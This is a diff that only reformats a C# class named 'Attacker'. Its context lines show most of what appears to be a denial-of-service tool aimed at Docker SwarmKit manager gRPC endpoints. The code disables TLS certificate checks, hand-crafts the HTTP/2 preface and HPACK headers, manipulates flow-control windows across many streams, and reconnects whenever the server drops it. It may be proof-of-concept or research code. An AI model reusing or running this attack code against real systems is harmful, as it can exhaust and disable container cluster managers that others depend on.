@@ -47,7 +47,8 @@ internal static class Attacker
                             ApplicationProtocols = [SslApplicationProtocol.Http2],
                             RemoteCertificateValidationCallback = static (_, _, _, _) => true,
                         },
-                        end);
+                        end
+                    );
 
                     using var frames = new SemaphoreSlim(FirstWindow / FrameBytes);
                     using var closed = CancellationTokenSource.CreateLinkedTokenSource(end);
@@ -63,8 +64,14 @@ internal static class Attacker
                     }
                 }
             }
-            catch (Exception e) when (e is IOException or SocketException or AuthenticationException
-                or OperationCanceledException or InvalidOperationException)
+            catch (Exception e)
+                when (e
+                        is IOException
+                            or SocketException
+                            or AuthenticationException
+                            or OperationCanceledException
+                            or InvalidOperationException
+                )
             {
                 // The server rejected or closed the connection. Connect again.
             }
@@ -78,7 +85,7 @@ internal static class Attacker
     {
         byte[] head = new byte[9];
         byte[] payload = new byte[FrameBytes];
-        for (int credit = FirstWindow % FrameBytes; ;)
+        for (int credit = FirstWindow % FrameBytes; ; )
         {
             await tls.ReadExactlyAsync(head, end);
             int length = BinaryPrimitives.ReadInt32BigEndian(head) >>> 8;
@@ -99,9 +106,8 @@ internal static class Attacker
     {
         // The preface and empty settings.
         await tls.WriteAsync("PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n\0\0\0\x4\0\0\0\0\0"u8.ToArray(), end);
-        string path = attack == Attack.Large
-            ? "/docker.swarmkit.v1.Control/CreateService"
-            : "/docker.swarmkit.v1.NodeCA/IssueNodeCertificate";
+        string path =
+            attack == Attack.Large ? "/docker.swarmkit.v1.Control/CreateService" : "/docker.swarmkit.v1.NodeCA/IssueNodeCertificate";
         for (int i = 0; i < StreamsPerConnection; i++)
         {
             int stream = (i * 2) + 1;
@@ -144,10 +150,14 @@ internal static class Attacker
 
     // HPACK, without compression: POST and http are fields of the static table, the others are literals without indexing.
     private static byte[] Headers(string path) =>
-    [
-        0x83, 0x86, .. Literal(":authority", "swarm-manager"), .. Literal(":path", path), .. Literal("content-type", "application/grpc"),
-        .. Literal("te", "trailers"),
-    ];
+        [
+            0x83,
+            0x86,
+            .. Literal(":authority", "swarm-manager"),
+            .. Literal(":path", path),
+            .. Literal("content-type", "application/grpc"),
+            .. Literal("te", "trailers"),
+        ];
 
     private static byte[] Literal(string name, string value) =>
         [0, (byte)name.Length, .. Encoding.ASCII.GetBytes(name), (byte)value.Length, .. Encoding.ASCII.GetBytes(value)];
